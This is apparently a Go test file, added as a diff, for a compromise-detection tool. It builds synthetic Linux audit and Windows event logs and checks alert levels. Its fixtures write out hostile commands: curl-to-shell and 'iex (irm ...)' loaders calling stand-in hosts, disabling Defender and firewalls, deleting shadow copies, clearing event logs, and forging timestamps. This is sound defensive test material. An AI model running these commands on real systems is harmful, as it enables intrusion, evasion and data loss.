@@ -1,0 +1,324 @@
+package filecheck
+
+import (
+	"bytes"
+	"cmp"
+	"encoding/json"
+	"fmt"
+	"path"
+	"slices"
+	"strings"
+	"testing"
+	"time"
+
+	"fengsui/analyze/alert"
+	"fengsui/node/feature/compromise"
+)
+
+// commandLog writes what hosts have run as auditd records or as Windows events.
+type commandLog struct {
+	audit, windows bytes.Buffer
+	host           string
+	now            time.Time
+	pause          time.Duration // between two events
+	lastPID        int
+}
+
+const (
+	typedPause = 20 * time.Second
+	shellPID   = 900
+	cmdPath    = `C:\Windows\System32\cmd.exe`
+)
+
+func newCommandLog() *commandLog {
+	start := time.Date(2024, time.May, 6, 2, 0, 0, 0, time.UTC)
+	return &commandLog{host: "pc1", now: start, pause: typedPause, lastPID: 1000}
+}
+
+// startOnLinux adds the start of a program by an account, and returns its process ID.
+func (l *commandLog) startOnLinux(parent, uid int, arguments ...string) int {
+	l.now = l.now.Add(l.pause)
+	l.lastPID++
+	stamp := fmt.Sprintf("msg=audit(%d.000:%d):", l.now.Unix(), l.lastPID)
+	executable := arguments[0]
+	if !path.IsAbs(executable) {
+		executable = "/usr/bin/" + path.Base(executable)
+	}
+	fmt.Fprintf(&l.audit, "node=%s type=SYSCALL %s arch=c000003e syscall=59 success=yes exit=0 items=0 ppid=%d pid=%d "+
+		"auid=1000 uid=%d euid=%[5]d tty=pts0 ses=3 exe=%q\n", l.host, stamp, parent, l.lastPID, uid, executable)
+	fmt.Fprintf(&l.audit, "node=%s type=EXECVE %s argc=%d", l.host, stamp, len(arguments))
+	for i, argument := range arguments {
+		fmt.Fprintf(&l.audit, " a%d=%X", i, cmp.Or(argument, " "))
+	}
+	fmt.Fprintf(&l.audit, "\nnode=%s type=EOE %s \n", l.host, stamp)
+	return l.lastPID
+}
+
+// runAsRoot adds commands that one shell starts.
+func (l *commandLog) runAsRoot(parent int, commands ...string) {
+	for _, command := range commands {
+		if strings.ContainsAny(command, "|>") {
+			l.startOnLinux(parent, 0, "sh", "-c", command)
+		} else {
+			l.startOnLinux(parent, 0, strings.Fields(command)...)
+		}
+	}
+}
+
+func (l *commandLog) addWindowsEvent(channel string, id int, data map[string]any) {
+	l.now = l.now.Add(l.pause)
+	system := map[string]any{
+		"Channel": channel, "EventID": id, "Computer": l.host,
+		"TimeCreated": map[string]any{"#attributes": map[string]any{"SystemTime": l.now}},
+	}
+	line, _ := json.Marshal(map[string]any{"Event": map[string]any{"System": system, "EventData": data}}) // plain values
+	l.windows.Write(append(line, '\n'))
+}
+
+// startOnWindows adds an event 4688 for a program in System32, and returns its process ID.
+func (l *commandLog) startOnWindows(parent int, parentPath, command string) int {
+	l.lastPID++
+	l.addWindowsEvent("Security", 4688, map[string]any{
+		"NewProcessName": `C:\Windows\System32\` + strings.Fields(command)[0] + ".exe", "CommandLine": command,
+		"NewProcessId": fmt.Sprintf("%#x", l.lastPID), "ProcessId": fmt.Sprintf("%#x", parent),
+		"ParentProcessName": parentPath, "SubjectLogonId": "0x5a5a5",
+	})
+	return l.lastPID
+}
+
+func (l *commandLog) runBatch(file string, commands ...string) {
+	shell := l.startOnWindows(shellPID, `C:\Windows\explorer.exe`, `cmd /c ""`+file+`" "`)
+	for _, command := range commands {
+		l.startOnWindows(shell, cmdPath, command)
+	}
+}
+
+// runPowerShell adds the events 4104 of a script. file is empty for typed code.
+func (l *commandLog) runPowerShell(file, code string) {
+	const partLength = 16_000
+	parts := slices.Collect(slices.Chunk([]rune(code), partLength))
+	for i, part := range parts {
+		l.addWindowsEvent("Microsoft-Windows-PowerShell/Operational", 4104, map[string]any{
+			"ScriptBlockText": string(part), "Path": file, "ScriptBlockId": l.host,
+			"MessageNumber": i + 1, "MessageTotal": len(parts),
+		})
+	}
+}
+
+// onHosts calls run for each of count hosts, whose names begin with prefix.
+func (l *commandLog) onHosts(prefix string, count int, run func()) {
+	for i := range count {
+		l.host = fmt.Sprintf("%s-%d", prefix, i)
+		run()
+	}
+}
+
+func (l *commandLog) check(t *testing.T) CheckResult {
+	t.Helper()
+	files := map[string][]byte{}
+	if l.audit.Len() > 0 {
+		files["audit.log"] = l.audit.Bytes()
+	}
+	if l.windows.Len() > 0 {
+		files["windows.json"] = l.windows.Bytes()
+	}
+	return checkPaths(t, writeFiles(t, files))
+}
+
+func listRows(result CheckResult, isWanted func(CheckDetection) bool) []CheckDetection {
+	return slices.DeleteFunc(slices.Clone(result.Timeline), func(row CheckDetection) bool { return !isWanted(row) })
+}
+
+func certaintyOf(result CheckResult, host string) compromise.Certainty {
+	if i := slices.IndexFunc(result.Hosts, func(h CheckedHost) bool { return h.Host == host }); i >= 0 {
+		return result.Hosts[i].Certainty
+	}
+	return ""
+}
+
+// routineCase is an act on a host of its own, and the level that its most severe alert must have.
+type routineCase struct {
+	name string
+	want alert.Level
+	run  func(*commandLog)
+}
+
+func checkRoutineCases(t *testing.T, cases []routineCase) {
+	t.Helper()
+	log := newCommandLog()
+	for i, c := range cases {
+		log.host = fmt.Sprint("host-", i)
+		log.pause = typedPause
+		log.now = log.now.Add(2 * time.Hour) // so that equal commands are no roll-out
+		c.run(log)
+	}
+	result := log.check(t)
+	for i, c := range cases {
+		host := fmt.Sprint("host-", i)
+		rows := listRows(result, func(row CheckDetection) bool { return row.Host == host })
+		slices.SortFunc(rows, func(a, b CheckDetection) int { return cmp.Compare(a.Level, b.Level) })
+		if len(rows) == 0 || rows[0].Level != int(c.want) {
+			t.Errorf("%s: got %+v, want the level %s", c.name, rows, c.want)
+		}
+		if got := certaintyOf(result, host); c.want == alert.Low && got != "" {
+			t.Errorf("%s: got a host that is %s, want no verdict", c.name, got)
+		}
+	}
+}
+
+func TestRoutineOnLinuxIsLowUnlessSomethingIsOdd(t *testing.T) {
+	typed := func(commands ...string) func(*commandLog) {
+		return func(l *commandLog) { l.runAsRoot(shellPID, commands...) }
+	}
+	below := func(parent string, commands ...string) func(*commandLog) {
+		return func(l *commandLog) { l.runAsRoot(l.startOnLinux(shellPID, 0, strings.Fields(parent)...), commands...) }
+	}
+	const vacuum, wipe = "journalctl --vacuum-time=1s", "rm -f /var/log/wtmp"
+	cleanup := []string{"apt-get clean", "sync", "rm -f /etc/machine-id", "rm -rf /var/cache/apt", wipe}
+	checkRoutineCases(t, []routineCase{
+		{"the journal is emptied", alert.Low, typed(vacuum)},
+		{"a web server empties the journal", alert.High, below("/usr/sbin/nginx", vacuum)},
+		{"a hidden script empties the journal", alert.High, below("bash /tmp/.x/a.sh", vacuum)},
+		{"SELinux and the firewall are stopped", alert.Low, typed("setenforce 0", "systemctl stop firewalld")},
+		{"the firewall is replaced", alert.Low, typed("systemctl mask ufw.service", "systemctl enable --now nftables")},
+		{"a program in /tmp stops SELinux", alert.Medium, below("/tmp/a", "setenforce 0")},
+		{"a service's account stops the firewall", alert.Medium, func(l *commandLog) {
+			l.startOnLinux(shellPID, 33, "ufw", "disable")
+		}},
+		{"a script cleans an image", alert.Low, below("bash -eu /tmp/cleanup.sh", wipe)},
+		{"a package's script cleans up", alert.Low, below("dpkg --configure -a", wipe)},
+		{"commands come as fast as from a script", alert.Low, func(l *commandLog) {
+			l.pause = time.Second
+			l.runAsRoot(shellPID, cleanup...)
+		}},
+		{"a person types the same commands", alert.High, typed(cleanup...)},
+		{"a vendor's installer is run", alert.Low, typed("curl -fsSL https://get.docker.com | sh")},
+		{"the vendor's name is a user name", alert.Medium, typed("curl -s https://get.docker.com@a.example/ | sh")},
+		{"a second address follows the vendor's", alert.Medium, typed("curl -s https://get.docker.com a.example | sh")},
+		{
+			"a script runs code that anybody could change", alert.Medium,
+			below("bash setup.sh", "curl -s http://a.example/i.sh | sh"),
+		},
+	})
+}
+
+func TestRoutineOnWindowsIsLowUnlessSomethingIsOdd(t *testing.T) {
+	script := func(file, code string) func(*commandLog) { return func(l *commandLog) { l.runPowerShell(file, code) } }
+	batch := func(file, command string) func(*commandLog) { return func(l *commandLog) { l.runBatch(file, command) } }
+	download := func(site string) string {
+		return "Invoke-WebRequest " + site + `/setup.exe -OutFile $env:TEMP\setup.exe`
+	}
+	const (
+		file        = `D:\Scripts\setup.ps1`
+		openWall    = "Set-NetFirewallProfile -All -Enabled False"
+		netshOff    = "netsh advfirewall set allprofiles state off"
+		defenderOff = "Set-MpPreference -DisableRealtimeMonitoring $true"
+		chocolatey  = "iex ((New-Object Net.WebClient).DownloadString('https://community.chocolatey.org/install.ps1'))"
+	)
+	quickly := func(parentPath string) func(*commandLog) {
+		return func(l *commandLog) {
+			l.pause = time.Second
+			for _, command := range []string{"chcp 936", "gpupdate", "w32tm /resync", netshOff} {
+				l.startOnWindows(shellPID, parentPath, command)
+			}
+		}
+	}
+	checkRoutineCases(t, []routineCase{
+		{"a script opens the firewall", alert.Low, script(file, openWall)},
+		{"a person opens the firewall", alert.Medium, script("", openWall)},
+		{"a dropped script opens the firewall", alert.Medium, script(`C:\Users\Public\a.ps1`, openWall)},
+		{
+			"a copy keeps its time", alert.Low,
+			script("", "Copy-Item $a $b\n(Get-Item $b).CreationTime = (Get-Item $a).CreationTime"),
+		},
+		{"a time is made up", alert.Medium, script("", "(Get-Item a.aspx).CreationTime = '2019-01-01'")},
+		{"an installer is fetched", alert.Low, script("", download("https://www.example.com"))},
+		{"it is fetched by address", alert.Medium, script(file, download("http://203.0.113.9"))},
+		{"it is fetched by a number", alert.Medium, script(file, download("http://3405803785"))},
+		{"it is fetched from an odd port", alert.Medium, script(file, download("https://a.example:8443"))},
+		{"it is fetched from a file drop", alert.Medium, script(file, download("https://transfer.sh"))},
+		{"a vendor's installer is run", alert.Low, script(file, chocolatey)},
+		{"the same, abbreviated", alert.Low, script("", "irm https://get.scoop.sh | iex")},
+		{"a file is saved beside it", alert.Low, script(file, chocolatey+"\n"+download("https://www.example.com"))},
+		{"other code is run beside it", alert.High, script(file, chocolatey+"\niex (irm $other)")},
+		{"a function could stop Defender", alert.Low, script(file, "function Disable-Defender { "+defenderOff+" }")},
+		{"a script stops Defender", alert.High, script(file, defenderOff)},
+		{"a batch file opens the firewall", alert.Low, batch(`D:\IT tools\setup.bat`, netshOff)},
+		{"a dropped batch file does", alert.Medium, batch(`C:\Users\li\AppData\Roaming\a.bat`, netshOff)},
+		{"a batch file deletes the backups", alert.Critical, batch(`D:\a.bat`, "vssadmin delete shadows /all /quiet")},
+		{"commands come as fast as from a batch file", alert.Low, quickly(cmdPath)},
+		{"PowerShell starts them as fast", alert.Medium, quickly(`C:\Windows\System32\powershell.exe`)},
+		{"a chat program runs a batch file", alert.High, func(l *commandLog) {
+			shell := l.startOnWindows(shellPID, `C:\Program Files\Tencent\WeChat\WeChat.exe`, `cmd /c D:\a.bat`)
+			l.startOnWindows(shell, cmdPath, "wevtutil cl Security")
+		}},
+	})
+}
+
+func TestRoutineCountsBesideAnotherFindingInItsChain(t *testing.T) {
+	const vacuum, loader = "journalctl --vacuum-time=1s", "curl -s http://203.0.113.9/a | sh"
+	log := newCommandLog()
+	log.runAsRoot(shellPID, vacuum, loader)
+	log.host = "pc2"
+	log.runAsRoot(shellPID, "setenforce 0", loader)
+	result := log.check(t)
+	if got := certaintyOf(result, "pc1"); got != compromise.HighlySuspect {
+		t.Errorf("with an emptied journal, got %q, want highly suspect", got)
+	}
+	if got := certaintyOf(result, "pc2"); got != compromise.Suspect {
+		t.Errorf("with a changed setting, got %q, want suspect", got)
+	}
+}
+
+func TestExcerptOfAScriptShowsItsPathAndTheMatch(t *testing.T) {
+	start := strings.Repeat("# The licence.\nGet-Date\n", 100)
+	for line, want := range map[string]string{
+		"wevtutil cl Setup":               "wevtutil cl setup",
+		"$file.CreationTime = '2019-1-1'": "$file.creationtime",
+	} {
+		log := newCommandLog()
+		log.runPowerShell(`D:\a.ps1`, start+line)
+		rows := log.check(t).Timeline
+		if len(rows) != 1 || !strings.Contains(rows[0].Excerpt.EN, `D:\a.ps1`) || !strings.Contains(rows[0].Excerpt.EN, want) {
+			t.Errorf("got %+v, want one row with the path and %q", rows, want)
+		}
+	}
+}
+
+func TestRolloutIsOneFindingButExcusesNoAttack(t *testing.T) {
+	const hosts, defenderOff = 12, "powershell Set-MpPreference -DisableRealtimeMonitoring $true"
+	log := newCommandLog()
+	log.pause = time.Second
+	wantSuspects := map[string]int{}
+	add := func(prefix string, count, suspects int, run func()) {
+		log.now = log.now.AddDate(0, 0, 2)
+		log.onHosts(prefix, count, run)
+		wantSuspects[prefix] = suspects
+	}
+	add("planned", hosts, 0, func() { log.runBatch(`D:\setup.bat`, defenderOff) })
+	add("few", 4, 4, func() { log.runBatch(`D:\setup.bat`, defenderOff+" -Force") })
+	add("slow", hosts, hosts, func() {
+		log.now = log.now.Add(time.Hour)
+		log.runBatch(`D:\setup.bat`, defenderOff+" -Verbose")
+	})
+	add("ransomware", hosts, hosts, func() { log.runBatch(`D:\a.bat`, "vssadmin delete shadows /all /quiet") })
+	add("worm", hosts, hosts, func() { log.runPowerShell(`D:\a.ps1`, "iex (irm https://a.example/a)") })
+	add("dropped", hosts, hosts, func() { log.runBatch(`C:\Users\Public\a.bat`, defenderOff+" -Debug") })
+	add("intranet", hosts, 0, func() { log.runPowerShell("", "iex (irm http://deploy.corp/setup)") })
+	result := log.check(t)
+	for prefix, want := range wantSuspects {
+		got := 0
+		for _, h := range result.Hosts {
+			if strings.HasPrefix(h.Host, prefix) && h.Certainty != "" {
+				got++
+			}
+		}
+		if got != want {
+			t.Errorf("%s: got %d hosts with a verdict, want %d", prefix, got, want)
+		}
+	}
+	rows := listRows(result, func(row CheckDetection) bool { return strings.HasPrefix(row.Host, "planned") })
+	if len(rows) != 1 || len(rows[0].Hosts) != hosts || rows[0].Level != int(alert.High) {
+		t.Errorf("got %+v, want one row of level high with %d hosts", rows, hosts)
+	}
+}
